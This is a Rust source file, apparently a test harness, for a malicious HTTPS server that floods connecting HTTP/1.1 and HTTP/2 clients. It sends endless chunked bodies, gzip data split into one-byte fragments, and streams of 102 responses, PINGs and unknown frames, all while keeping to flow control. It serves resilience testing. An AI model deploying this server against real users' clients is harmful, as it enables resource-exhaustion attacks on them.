//! An HTTPS server that floods its clients. It writes the bytes itself, because no library would send them fast enough.
//!
//! It keeps to the protocols, including the flow control of HTTP/2, so that a client has no error to stop at.

use std::collections::BTreeMap;
use std::io;
use std::sync::Arc;

use tokio::io::{AsyncRead, AsyncReadExt, AsyncWrite, AsyncWriteExt};
use tokio::net::TcpStream;
use tokio::sync::mpsc;
use tokio_rustls::server::TlsStream;

use super::Attack;
use crate::flows::adapters::api::{Listener, is_http2};

const GZIP_HEADER: &[u8] = &[0x1f, 0x8b, 8, 0, 0, 0, 0, 0, 0, 0xff];
/// The size of the unit that a body repeats.
const BLOCK_BYTES: usize = 4_096;

const PREFACE_BYTES: usize = 24;
const DEFAULT_WINDOW: i64 = 65_535;
const DATA: u8 = 0;
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const WINDOW_UPDATE: u8 = 8;
/// A type of frame that clients must ignore.
const UNKNOWN: u8 = 0xfa;
const ACK: u8 = 1;
const END_HEADERS: u8 = 4;
const INITIAL_WINDOW_SIZE: [u8; 2] = [0, 4];

pub(super) struct Flood {
    pub(super) listener: Listener,
    /// Each connection has a clone from its first request on.
    flooding: Arc<()>,
}

impl Flood {
    pub(super) async fn start(protocols: &[&str], attack: Attack) -> anyhow::Result<Self> {
        let flooding = Arc::new(());
        let counter = Arc::downgrade(&flooding);
        let serve = move |stream: TlsStream<TcpStream>| {
            let counter = counter.clone();
            async move {
                let mut counted = None;
                let on_request = || counted = counter.upgrade();
                // Only an error ends a flood.
                let _ = if is_http2(&stream) {
                    flood_http2(stream, attack, on_request).await
                } else {
                    flood_http1(stream, attack, on_request).await
                };
                drop(counted);
            }
        };
        Ok(Self { listener: Listener::start(protocols, serve).await?, flooding })
    }

    /// Returns the number of connections that have carried a request and are still open.
    pub(super) fn connections(&self) -> usize {
        Arc::strong_count(&self.flooding) - 1
    }
}

/// Returns a stored block of deflate, cut into the pieces in which `attack` sends it and passed through `frame`.
fn block(attack: Attack, frame: impl Fn(&[u8]) -> Vec<u8>) -> Vec<u8> {
    let length = BLOCK_BYTES as u16 - 5;
    let mut block = [[0].as_slice(), &length.to_le_bytes(), &(!length).to_le_bytes()].concat();
    block.resize(BLOCK_BYTES, b'x');
    block.chunks(if attack == Attack::Fragments { 1 } else { BLOCK_BYTES }).flat_map(frame).collect()
}

async fn flood_http1(mut stream: TlsStream<TcpStream>, attack: Attack, mut on_request: impl FnMut()) -> io::Result<()> {
    let mut request = Vec::new();
    while !request.ends_with(b"\r\n\r\n") {
        request.push(stream.read_u8().await?);
    }
    on_request();
    let chunk = |piece: &[u8]| [format!("{:x}\r\n", piece.len()).as_bytes(), piece, b"\r\n"].concat();
    let head = |headers: &str| format!("HTTP/1.1 200 OK\r\ntransfer-encoding: chunked\r\n{headers}\r\n").into_bytes();
    let (start, repeated) = match attack {
        Attack::Oversized => (head(""), block(attack, chunk)),
        Attack::Fragments => ([head("content-encoding: gzip\r\n"), chunk(GZIP_HEADER)].concat(), block(attack, chunk)),
        Attack::Chatter => (Vec::new(), b"HTTP/1.1 102 Processing\r\n\r\n".repeat(256)),
    };
    stream.write_all(&start).await?;
    loop {
        stream.write_all(&repeated).await?;
    }
}

/// A frame from the client.
struct Frame {
    kind: u8,
    flags: u8,
    stream: u32,
    payload: Vec<u8>,
}

fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    [&(payload.len() as u32).to_be_bytes()[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}

async fn flood_http2(stream: TlsStream<TcpStream>, attack: Attack, on_request: impl FnMut()) -> io::Result<()> {
    let (reader, writer) = tokio::io::split(stream);
    let (sender, frames) = mpsc::unbounded_channel();
    tokio::try_join!(read_frames(reader, sender), write_frames(writer, frames, attack, on_request)).map(drop)
}

async fn read_frames(mut reader: impl AsyncRead + Unpin, frames: mpsc::UnboundedSender<Frame>) -> io::Result<()> {
    reader.read_exact(&mut [0; PREFACE_BYTES]).await?;
    loop {
        let length_and_kind = reader.read_u32().await?;
        let flags = reader.read_u8().await?;
        let stream = reader.read_u32().await?;
        let mut payload = vec![0; length_and_kind as usize >> 8];
        reader.read_exact(&mut payload).await?;
        frames.send(Frame { kind: length_and_kind as u8, flags, stream, payload }).map_err(io::Error::other)?;
    }
}

async fn write_frames(
    mut writer: impl AsyncWrite + Unpin,
    mut frames: mpsc::UnboundedReceiver<Frame>,
    attack: Attack,
    mut on_request: impl FnMut(),
) -> io::Result<()> {
    let mut connection = Connection {
        attack,
        window: DEFAULT_WINDOW,
        initial_window: DEFAULT_WINDOW,
        streams: BTreeMap::new(),
        chatter: Vec::new(),
        output: frame(SETTINGS, 0, 0, &[]),
    };
    loop {
        connection.produce();
        let next = if connection.output.is_empty() { frames.recv().await } else { None };
        writer.write_all(&std::mem::take(&mut connection.output)).await?;
        writer.flush().await?;
        for frame in next.into_iter().chain(std::iter::from_fn(|| frames.try_recv().ok())) {
            if frame.kind == HEADERS {
                on_request();
            }
            connection.receive(&frame);
        }
        // The reader shares this task.
        tokio::task::yield_now().await;
    }
}

/// The server's end of a connection of HTTP/2.
struct Connection {
    attack: Attack,
    window: i64,
    initial_window: i64,
    /// The window of each response, and the frames of one block of its body.
    streams: BTreeMap<u32, (i64, Vec<u8>)>,
    /// Frames that belong to no stream, and need no window.
    chatter: Vec<u8>,
    output: Vec<u8>,
}

impl Connection {
    fn receive(&mut self, received: &Frame) {
        let number = |bytes: &[u8]| i64::from(u32::from_be_bytes(bytes.try_into().expect("it has four bytes")));
        match received.kind {
            SETTINGS if received.flags != ACK => {
                for setting in received.payload.chunks(6).filter(|setting| setting.starts_with(&INITIAL_WINDOW_SIZE)) {
                    self.initial_window = number(&setting[2..]);
                }
                self.output.extend(frame(SETTINGS, ACK, 0, &[]));
            }
            WINDOW_UPDATE if received.stream == 0 => self.window += number(&received.payload),
            WINDOW_UPDATE => {
                if let Some((window, _)) = self.streams.get_mut(&received.stream) {
                    *window += number(&received.payload);
                }
            }
            HEADERS => self.respond(received.stream),
            RST_STREAM => drop(self.streams.remove(&received.stream)),
            _ => {}
        }
    }

    fn respond(&mut self, stream: u32) {
        // In HPACK, these are `:status: 200`, and that with `content-encoding: gzip`.
        let (head, prefix): (&[u8], &[u8]) = match self.attack {
            Attack::Oversized => (b"\x88", b"x"),
            Attack::Fragments => (b"\x88\x0f\x0b\x04gzip", GZIP_HEADER),
            Attack::Chatter => {
                self.chatter = [frame(PING, 0, 0, &[0; 8]), frame(UNKNOWN, 0, 0, &[]).repeat(1_000)].concat();
                return;
            }
        };
        self.output.extend(frame(HEADERS, END_HEADERS, stream, head));
        self.output.extend(frame(DATA, 0, stream, prefix));
        self.window -= prefix.len() as i64;
        let block = block(self.attack, |piece| frame(DATA, 0, stream, piece));
        self.streams.insert(stream, (self.initial_window - prefix.len() as i64, block));
    }

    /// Adds one block to each response whose windows have room for it.
    fn produce(&mut self) {
        self.output.extend_from_slice(&self.chatter);
        for (window, block) in self.streams.values_mut() {
            if self.window.min(*window) >= BLOCK_BYTES as i64 {
                self.window -= BLOCK_BYTES as i64;
                *window -= BLOCK_BYTES as i64;
                self.output.extend_from_slice(block);
            }
        }
    }
}
